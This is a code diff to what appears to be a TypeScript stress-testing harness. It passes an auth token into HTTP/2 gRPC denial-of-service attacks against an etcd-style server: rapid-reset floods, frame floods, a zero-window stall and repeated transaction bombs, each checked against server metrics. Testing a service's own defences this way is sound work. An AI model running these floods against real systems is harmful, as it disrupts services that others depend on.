@@ -20,9 +20,16 @@ import {
 import { dial, pause, waitForClose, write } from '../raw-connection.ts';
 
 const retryMs = 100;
-const rangeHeaders = headerBlock('/etcdserverpb.KV/Range');
 /** Reads the 1 MB that `fillStore` has written. */
 const largeRange = grpcMessage(protobuf({ 1: 'stored/', 2: 'stored0' }));
+
+function credentials({ token }: Target): Record<string, string> {
+  return token === null ? {} : { token };
+}
+
+function rangeHeaders(target: Target): Buffer {
+  return headerBlock('/etcdserverpb.KV/Range', credentials(target));
+}
 
 /** The input of one connection. Once it ends, the connection stays open. */
 type Traffic = () => Iterable<Buffer>;
@@ -86,10 +93,11 @@ export const grpcRapidReset: Attack = {
   summary: 'starts large etcd reads and cancels them as fast as possible',
   evidence: [{ counter: 'conclave_read_duration_seconds_count', risesBy: 10 }],
   run: async (target) => {
-    const atOnce = calls(256, (stream) => Buffer.concat([callFrames(stream, rangeHeaders, largeRange), reset(stream)]));
+    const headers = rangeHeaders(target);
+    const atOnce = calls(256, (stream) => Buffer.concat([callFrames(stream, headers, largeRange), reset(stream)]));
     // The member has started each of these reads when it is canceled.
     const later = calls(256, (stream) =>
-      Buffer.concat([callFrames(stream, rangeHeaders, largeRange), ...(stream > 1_000 ? [reset(stream - 1_000)] : [])]),
+      Buffer.concat([callFrames(stream, headers, largeRange), ...(stream > 1_000 ? [reset(stream - 1_000)] : [])]),
     );
     await send(target, [atOnce, atOnce, later, later]);
   },
@@ -106,8 +114,8 @@ export const grpcFrameFloods: Attack = {
       flood(frame(frameTypes.ping, none, 0, Buffer.alloc(8))),
       flood(frame(frameTypes.settings, none, 0)),
       flood(frame(frameTypes.priority, none, 1, Buffer.alloc(5))),
-      flood(frame(frameTypes.data, none, 1), callFrames(1, rangeHeaders, Buffer.alloc(0))),
-      flood(frame(frameTypes.continuation, none, 1), frame(frameTypes.headers, none, 1, rangeHeaders)),
+      flood(frame(frameTypes.data, none, 1), callFrames(1, rangeHeaders(target), Buffer.alloc(0))),
+      flood(frame(frameTypes.continuation, none, 1), frame(frameTypes.headers, none, 1, rangeHeaders(target))),
     ]);
   },
 };
@@ -121,7 +129,7 @@ export const grpcZeroWindow: Attack = {
     { gauge: 'conclave_pool_used_ratio{pool="output"}', reaches: 0.1 },
   ],
   run: async (target) => {
-    const reads = calls(1_000, (stream) => callFrames(stream, rangeHeaders, largeRange), 1);
+    const reads = calls(1_000, (stream) => callFrames(stream, rangeHeaders(target), largeRange), 1);
     await send(target, [reads, reads, reads, reads], 0);
   },
 };
@@ -149,7 +157,7 @@ async function sendBombs(target: Target, port: number, txn: Buffer, reason: stri
   const request = { ':method': 'POST', ':path': '/etcdserverpb.KV/Txn', 'content-type': 'application/grpc' };
   const callRepeatedly = async (session: ClientHttp2Session): Promise<void> => {
     while (!session.destroyed && !session.closed) {
-      const stream = session.request(request).on('error', () => {});
+      const stream = session.request({ ...request, ...credentials(target) }).on('error', () => {});
       stream.on('response', ({ 'grpc-message': message = '' }) => {
         target.count(message.includes(reason) ? reason : `calls refused: ${String(message)}`);
       });
